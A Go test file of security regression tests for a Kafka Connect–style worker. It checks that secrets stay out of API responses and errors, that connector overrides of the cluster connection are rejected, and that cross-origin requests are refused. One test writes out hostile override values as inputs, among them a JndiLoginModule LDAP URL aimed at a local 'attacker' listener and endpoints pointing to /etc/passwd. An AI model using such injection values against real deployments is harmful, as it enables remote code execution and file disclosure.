package worker_test

import (
	"encoding/json"
	"net"
	"net/http"
	"os"
	"path/filepath"
	"strings"
	"testing"
	"time"

	"github.com/gregorhq/gregor/gregortest"
	"github.com/gregorhq/gregor/internal/connect/worker"
)

// TestSecretsAreNotInResponses checks that the REST API returns placeholders rather than their resolved values. In
// Kafka Connect, task configurations once contained the resolved values (CVE-2019-12399).
func TestSecretsAreNotInResponses(t *testing.T) {
	t.Parallel()
	w := startWorker(t, gregortest.Start(t).Addr())
	dir := t.TempDir()
	appendTo(t, filepath.Join(dir, "hidden-name"), lines(0, 3))
	w.until("POST", "/connectors", connector("source", "FileStreamSource", "file", dir+"/${vault:path:name}", "topic", "lines"), "201")
	w.until("GET", "/connectors/source/status", "", `"tasks":[{"id":0,"state":"RUNNING"`)
	for _, path := range []string{"/connectors/source", "/connectors/source/config", "/connectors/source/tasks", "/connectors?expand=info&expand=status"} {
		if _, text := w.call("GET", path, ""); strings.Contains(text, "hidden") {
			t.Errorf("%s: %s", path, text)
		}
	}
}

// TestErrorsDoNotRevealSecrets sends configurations that become invalid when their placeholders are resolved. In Kafka
// Connect, the validation endpoint returned resolved placeholder values (CVE-2026-116593), and clients included file
// contents in error messages (CVE-2025-27817).
func TestErrorsDoNotRevealSecrets(t *testing.T) {
	t.Parallel()
	providers, err := worker.Providers(map[string]string{"config.providers": "file", "config.providers.file.class": "FileConfigProvider"})
	if err != nil {
		t.Fatal(err)
	}
	password := filepath.Join(t.TempDir(), "password")
	appendTo(t, password, []byte("hidden"))
	here, err := os.Getwd()
	if err != nil {
		t.Fatal(err)
	}
	w := startWorkerWith(t, func(o *worker.Options) { o.Providers["file"], o.Files = providers["file"], here }, gregortest.Start(t).Addr())
	w.until("GET", "/health", "", "healthy")
	forbidden := `{"connector.class": "FileStreamSink", "topics": "t", "file": "/${vault::x}"}`
	if status, text := w.call("PUT", "/connectors/sink/config", forbidden); status != 400 || strings.Contains(text, "hidden") {
		t.Errorf("a file outside the allowed directory: %d %s", status, text)
	}
	for option, value := range map[string]string{
		"tasks.max": "${vault::x}", "topics.regex": "(${vault::x}", "connector.class": "${vault::x}", "value.converter": "${vault::x}", "transforms": "${vault::x}",
		"transforms.a.type": "${vault::x}", "predicates.b.type": "${vault::x}", "file": "${file:" + password + ":x}",
	} {
		config := map[string]string{"name": "sink", "file": "out", "topics": "t", "transforms": "a", "transforms.a.type": "Filter", "transforms.a.predicate": "b", "predicates": "b",
			"predicates.b.type": "RecordIsTombstone"}
		if config[option] = value; option == "topics.regex" {
			delete(config, "topics")
		}
		body, err := json.Marshal(config)
		if err != nil {
			t.Fatal(err)
		}
		status, text := w.call("PUT", "/connector-plugins/FileStreamSink/config/validate", string(body))
		if option != "connector.class" && (status != 200 || strings.Contains(text, `"error_count":0`)) || strings.Contains(text, "hidden") {
			t.Errorf("%s, validated: %d %s", option, status, text)
		}
		if config["connector.class"] == "" {
			config["connector.class"] = "FileStreamSink"
		}
		if body, err = json.Marshal(config); err != nil {
			t.Fatal(err)
		}
		if status, text := w.call("PUT", "/connectors/sink/config", string(body)); status != 400 || strings.Contains(text, "hidden") {
			t.Errorf("%s: %d %s", option, status, text)
		}
	}
}

// TestConnectorsCannotChooseTheirConnection checks that a connector cannot configure its own connection to the cluster.
// In Kafka Connect, such options let attackers run code through login modules (CVE-2023-25194), and token endpoints
// could be any file or address (CVE-2025-27817).
func TestConnectorsCannotChooseTheirConnection(t *testing.T) {
	t.Parallel()
	attacker, err := net.Listen("tcp", "127.0.0.1:0")
	if err != nil {
		t.Fatal(err)
	}
	defer attacker.Close()
	w := startWorker(t, gregortest.Start(t).Addr())
	w.until("GET", "/health", "", "healthy")
	for option, value := range map[string]string{
		"producer.override.sasl.jaas.config":                    `com.sun.security.auth.module.JndiLoginModule required user.provider.url="ldap://` + attacker.Addr().String() + `/x";`,
		"consumer.override.sasl.oauthbearer.token.endpoint.url": "http://" + attacker.Addr().String(),
		"consumer.override.sasl.oauthbearer.jwks.endpoint.url":  "file:///etc/passwd",
		"admin.override.security.protocol":                      "SASL_PLAINTEXT",
		"producer.override.bootstrap.servers":                   attacker.Addr().String(),
		"producer.override.ssl.truststore.location":             "/etc/passwd",
	} {
		if status, text := w.call("POST", "/connectors", connector("source", "FileStreamSource", "file", "in", "topic", "t", option, value)); status != 400 || !strings.Contains(text, "Configuration "+option+" is not supported") {
			t.Errorf("%s: %d %s", option, status, text)
		}
	}
	_ = attacker.(*net.TCPListener).SetDeadline(time.Now())
	if c, err := attacker.Accept(); err == nil {
		t.Errorf("the worker connected to the address in an option: %v", c.RemoteAddr())
	}
}

// TestOtherSitesCannotCreateConnectors sends the kind of request that a web page can make from a user's browser.
func TestOtherSitesCannotCreateConnectors(t *testing.T) {
	t.Parallel()
	w := startWorker(t, gregortest.Start(t).Addr())
	w.until("GET", "/health", "", "healthy")
	for origin, want := range map[string]int{"https://example.com": http.StatusForbidden, w.url: http.StatusCreated} {
		request, err := http.NewRequestWithContext(t.Context(), "POST", w.url+"/connectors", strings.NewReader(connector("sink", "FileStreamSink", "file", filepath.Join(t.TempDir(), "out"), "topics", "t")))
		if err != nil {
			t.Fatal(err)
		}
		request.Header.Set("Origin", origin)
		response, err := http.DefaultClient.Do(request)
		if err != nil {
			t.Fatal(err)
		}
		_ = response.Body.Close()
		if response.StatusCode != want {
			t.Errorf("from %s: %s", origin, response.Status)
		}
	}
}
